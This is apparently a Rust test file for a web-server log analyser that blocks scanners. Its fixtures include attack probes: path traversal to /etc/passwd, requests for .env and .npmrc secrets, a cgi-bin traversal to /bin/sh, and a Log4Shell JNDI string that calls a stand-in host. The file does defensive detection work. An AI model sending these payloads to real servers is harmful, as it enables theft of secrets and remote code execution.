//! What no browser can have sent closes the web at once, and what a foreign page can cause costs a visitor nothing.

use super::*;

const EXPLOIT: &str = "GET /get.php?file=../../../../etc/passwd";

/// Returns the number of requests that a connected web server refuses.
fn refusable(log: &str) -> u64 {
    replay(&[log]).unwrap().1.refusable
}

#[test]
fn the_first_probe_of_a_program_closes_the_web_for_a_day() {
    for probe in ["GET /.env", EXPLOIT, "GET /actuator/gateway/routes"] {
        assert_eq!(blocks(&by_program(&request(0, probe, 404))), WEB_FOR_A_DAY, "{probe}");
        assert_eq!(blocks(&bare(0, probe, 404)), NOBODY, "{probe}");
    }
    for probe in ["GET /cgi-bin/.%2e/.%2e/.%2e/bin/sh", "TRACE /.env"] {
        assert_eq!(blocks(&bare(0, probe, 404)), WEB_FOR_A_DAY, "{probe}");
    }
}

#[test]
fn a_missing_user_agent_shows_a_program_only_in_a_log_that_has_user_agents() {
    let probe = bare(1, "GET /.env", 404).replace("Mozilla/5.0", "-");
    assert_eq!(blocks(&probe), NOBODY);
    assert_eq!(blocks(&(visit().replace(SOURCE, "192.0.2.9") + &probe)), WEB_FOR_A_DAY);
}

#[test]
fn programs_may_search_for_an_attack_and_read_repositories() {
    for text in
        ["GET /search?q=%3Cscript%3Ealert(1)%3C/script%3E", "GET /ann/shop/raw/branch/main/scripts/setup.php"]
    {
        let log = by_program(&request(0, text, 200));
        assert_eq!((blocks(&log), refusable(&log)), (Vec::new(), 0), "{text}");
    }
}

#[test]
fn a_program_may_get_what_a_site_offers_and_a_scanner_gains_nothing_from_such_an_answer() {
    for (text, status) in [
        ("GET /install/.env.example", 200),
        ("GET /w/api.php?action=query&srsearch=%2Fetc%2Fpasswd", 200),
        ("GET /api/v1/namespaces/a/pods/b/exec?command=%2Fbin%2Fsh", 101),
    ] {
        assert_eq!(blocks(&by_program(&request(0, text, status))), NOBODY, "{text}");
    }
    let prompt = by_program(&request(2, "GET /dav/.env", 401));
    assert_eq!(blocks(&(bare(0, "GET /dav/notes", 200) + &prompt)), NOBODY);
    assert_eq!(blocks(&prompt), WEB_FOR_A_DAY);

    let download = by_program(&request(2, "GET /.env.example", 200));
    let offered = (visit() + &request(1, "GET /.env.example", 200)).replace(SOURCE, "192.0.2.9") + &download;
    assert_eq!((blocks(&offered), refusable(&offered)), (Vec::new(), 0));
    assert_eq!(blocks(&download), WEB_FOR_A_DAY);

    assert_eq!(blocks(&by_program(&lines(0..2, |n| request(n, &format!("GET /{n}/.env"), 200)))), WEB);
    let in_agent = request(0, "GET /a/b", 200).replace("Mozilla/5.0", "${jndi:ldap://a.example/b}");
    assert_eq!(blocks(&in_agent), WEB_FOR_A_DAY);
}

#[test]
fn no_page_costs_a_visitor_the_site() {
    for image in
        ["GET /N/.env", "GET /shellN.php", "GET /pageN?file=../../../../etc/passwd", "GET /appN/phpmyadmin/"]
    {
        let name = |n: usize| format!("{}{}", NAMES[n % 9], NAMES[n / 9]);
        let images = lines(0..81, |n| bare(1 + n / 9, &image.replace('N', &name(n)), 404));
        assert_eq!(blocks(&images), WEB, "{image}");
        assert_eq!(blocks(&(visit() + &images)), NOBODY, "{image}");
    }
}

#[test]
fn a_scanner_that_poses_as_a_visitor_gives_itself_away_or_is_refused() {
    let probes = lines(2..102, |n| bare(n, &format!("GET /{n}/.env"), 404));
    assert_eq!(blocks(&(visit() + &bare(1, "GET /../../../../etc/passwd", 400) + &probes)), WEB);
    assert_eq!(refusable(&(visit() + &probes)), 80);
}

#[test]
fn readers_never_add_up_to_a_block_of_their_network() {
    let network = |lines_of: &str| {
        blocks(&lines(1..20, |host| lines_of.replace(SOURCE, &format!("198.18.1.{host}")))).concat()
    };
    for requests in [
        lines(0..9, |n| bare(0, &format!("GET /{n}/.env"), 404)),
        lines(0..9, |n| bare(0, &format!("{EXPLOIT}{}", NAMES[n]), 404)),
        lines(0..12, |_| bare(0, "POST /wp-login.php", 200)),
    ] {
        assert!(
            network(&requests).contains("198.18.1.19 web 600") && !network(&requests).contains("/24"),
            "{requests}"
        );
        assert!(network(&by_program(&requests)).contains("/24"), "{requests}");
    }
}

#[test]
fn a_connected_server_refuses_an_unknown_client_and_never_a_served_path() {
    let served = request(0, "GET /get.php?file=a.pdf", 200).replace(SOURCE, "192.0.2.9");
    assert_eq!(refusable(&bare(1, "GET /.env", 200)), 1);
    assert_eq!(refusable(&bare(1, EXPLOIT, 200)), 1);
    assert_eq!(refusable(&(served + &bare(1, EXPLOIT, 200))), 0);
    assert_eq!(refusable(&(visit() + &bare(1, "GET /.env", 404))), 0);
    let repository = |source| (visit() + &request(0, "GET /ann/.npmrc", 200)).replace(SOURCE, source);
    assert_eq!(refusable(&(repository("192.0.2.9") + &bare(1, "GET /ann/.npmrc", 200))), 0);
    let taught = (visit() + &request(0, "GET /.env", 200)).replace(SOURCE, "192.0.2.9");
    assert_eq!(refusable(&(taught + &bare(1, "GET /.env", 200))), 1, "no visitor frees a secret of the site");
}
